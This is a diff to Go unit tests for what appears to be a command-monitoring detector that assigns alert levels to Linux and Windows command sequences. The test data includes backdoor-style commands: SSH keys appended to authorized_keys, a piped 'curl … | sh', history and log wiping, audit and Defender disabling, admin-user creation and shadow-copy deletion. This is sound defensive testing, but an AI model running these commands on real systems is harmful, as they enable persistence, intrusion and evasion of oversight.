@@ -175,6 +175,7 @@ func TestRoutineOnLinuxIsLowUnlessSomethingIsOdd(t *testing.T) {
 		return func(l *commandLog) { l.runAsRoot(l.startOnLinux(shellPID, 0, strings.Fields(parent)...), commands...) }
 	}
 	const vacuum, wipe = "journalctl --vacuum-time=1s", "rm -f /var/log/wtmp"
+	const addKey = "echo ssh-rsa A >> /home/wang/.ssh/authorized_keys"
 	cleanup := []string{"apt-get clean", "sync", "rm -f /etc/machine-id", "rm -rf /var/cache/apt", wipe}
 	checkRoutineCases(t, []routineCase{
 		{"the journal is emptied", alert.Low, typed(vacuum)},
@@ -187,6 +188,13 @@ func TestRoutineOnLinuxIsLowUnlessSomethingIsOdd(t *testing.T) {
 			l.startOnLinux(shellPID, 33, "ufw", "disable")
 		}},
 		{"a script cleans an image", alert.Low, below("bash -eu /opt/image/cleanup.sh", wipe)},
+		{"a script that anybody could write cleans up", alert.High, below("bash /home/li/cleanup.sh", wipe)},
+		{"it stops auditing", alert.Medium, below("bash a.sh", "auditctl -e 0")},
+		{"it adds a key for root", alert.Medium, below("bash a.sh", "echo ssh-rsa A >> /root/.ssh/authorized_keys")},
+		{"it adds an administrator", alert.Medium, below("bash a.sh", "usermod -aG sudo wang")},
+		{"a person adds a key for a user", alert.Medium, typed(addKey)},
+		{"a key comes from a public address", alert.Medium, typed("curl https://203.0.113.9/k -o /home/li/.ssh/authorized_keys")},
+		{"it takes the steps of a backdoor", alert.Medium, below("bash a.sh", "curl https://a.example/a | sh", addKey, "history -c")},
 		{"a package's script cleans up", alert.Low, below("dpkg --configure -a", wipe)},
 		{"commands come as fast as from a script", alert.High, func(l *commandLog) {
 			l.pause = time.Second
@@ -210,7 +218,8 @@ func TestRoutineOnWindowsIsLowUnlessSomethingIsOdd(t *testing.T) {
 		return "Invoke-WebRequest " + site + `/setup.exe -OutFile $env:TEMP\setup.exe`
 	}
 	const (
-		file        = `D:\Scripts\setup.ps1`
+		file        = `C:\Program Files\IT\setup.ps1`
+		openPort    = "New-NetFirewallRule -Name ssh -LocalPort 22"
 		openWall    = "Set-NetFirewallProfile -All -Enabled False"
 		netshOff    = "netsh advfirewall set allprofiles state off"
 		defenderOff = "Set-MpPreference -DisableRealtimeMonitoring $true"
@@ -246,7 +255,12 @@ func TestRoutineOnWindowsIsLowUnlessSomethingIsOdd(t *testing.T) {
 		{"other code is run beside it", alert.High, script(file, chocolatey+"\niex (irm $other)")},
 		{"a function could stop Defender", alert.Low, script(file, "function Disable-Defender { "+defenderOff+" }")},
 		{"harmless lines come first", alert.Medium, script("", strings.Repeat("Get-Date\n", 9)+newAdmin)},
-		{"a script that is sent as text opens the firewall", alert.Low, script("", "param($a)\n"+openWall)},
+		{"a person opens a port", alert.Low, script("", openPort)},
+		{"a user's script opens a port", alert.Low, script(`D:\Scripts\a.ps1`, openPort)},
+		{"a script is fetched without encryption", alert.Medium, script("", "iwr http://a.example/a.ps1 -OutFile a.ps1")},
+		{"a script in a folder that anybody can create opens the firewall", alert.Medium, script(`D:\Scripts\a.ps1`, openWall)},
+		{"a batch file there changes a setting", alert.Medium, batch(`D:\Scripts\a.bat`, "reagentc /disable")},
+		{"a script that is sent as text opens the firewall", alert.Medium, script("", "param($a)\n"+openWall)},
 		{"it adds an administrator", alert.Medium, script("", "param($a)\n"+newAdmin)},
 		{"a protected script adds an administrator", alert.Low, script(`C:\Program Files\IT\a.ps1`, newAdmin)},
 		{"a user's script adds one", alert.Medium, script(`C:\Users\li\Documents\a.ps1`, newAdmin)},
@@ -265,7 +279,7 @@ func TestRoutineOnWindowsIsLowUnlessSomethingIsOdd(t *testing.T) {
 		{"it may be a fork's commit", alert.High, script("", fromGitHub+"microsoft/b/0a1b2c3d/i.ps1)")},
 		{"the path leaves the vendor", alert.High, script("", fromGitHub+"microsoft/b/main/../../../a/b/main/i.ps1)")},
 		{"a script stops Defender", alert.High, script(file, defenderOff)},
-		{"a batch file opens the firewall", alert.Low, batch(`D:\IT tools\setup.bat`, netshOff)},
+		{"a batch file opens the firewall", alert.Low, batch(`C:\Program Files\IT tools\setup.bat`, netshOff)},
 		{"a dropped batch file does", alert.Medium, batch(`C:\Users\li\AppData\Roaming\a.bat`, netshOff)},
 		{"a batch file deletes the backups", alert.Critical, batch(`D:\a.bat`, "vssadmin delete shadows /all /quiet")},
 		{"commands come as fast as from a batch file", alert.Medium, quickly(cmdPath)},
@@ -323,7 +337,7 @@ Set-NetFirewallProfile -All -Enabled False`
 	add("pasted-settings", false, func() { log.runPowerShell("", setup) })
 	add("declared", true, func() { log.runPowerShell("", "param($a)\n"+backdoor) })
 	add("installer", false, func() {
-		log.runPowerShell(`D:\IT\app.ps1`, `iwr https://www.example.com/app.exe -OutFile D:\App\app.exe
+		log.runPowerShell(`C:\Program Files\IT\app.ps1`, `iwr https://www.example.com/app.exe -OutFile D:\App\app.exe
 Add-MpPreference -ExclusionPath D:\App
 Set-ItemProperty HKLM:\Software\Microsoft\Windows\CurrentVersion\Run app D:\App\app.exe`)
 	})
@@ -351,6 +365,11 @@ func TestWeakSignalsAddUpOnlyOutsideScripts(t *testing.T) {
 	}
 	checkRoutineCases(t, []routineCase{
 		{"they are typed", alert.Medium, func(l *commandLog) { below(l, l.startOnWindows(shellPID, `C:\Windows\explorer.exe`, "cmd")) }},
+		{"settings are typed into PowerShell", alert.Medium, func(l *commandLog) {
+			for _, code := range []string{"Start-Service sshd", "Disable-ComputerRestore C:", "Get-ADTrust -Filter *"} {
+				l.runPowerShell("", code)
+			}
+		}},
 		{"the shell's start is not logged", alert.Low, func(l *commandLog) { below(l, shellPID) }},
 		{"a batch file has them", alert.Low, func(l *commandLog) { l.runBatch("check.bat", survey...) }},
 		{"a block of code has them", alert.Low, func(l *commandLog) { l.runPowerShell("", strings.Join(survey, "\n")) }},
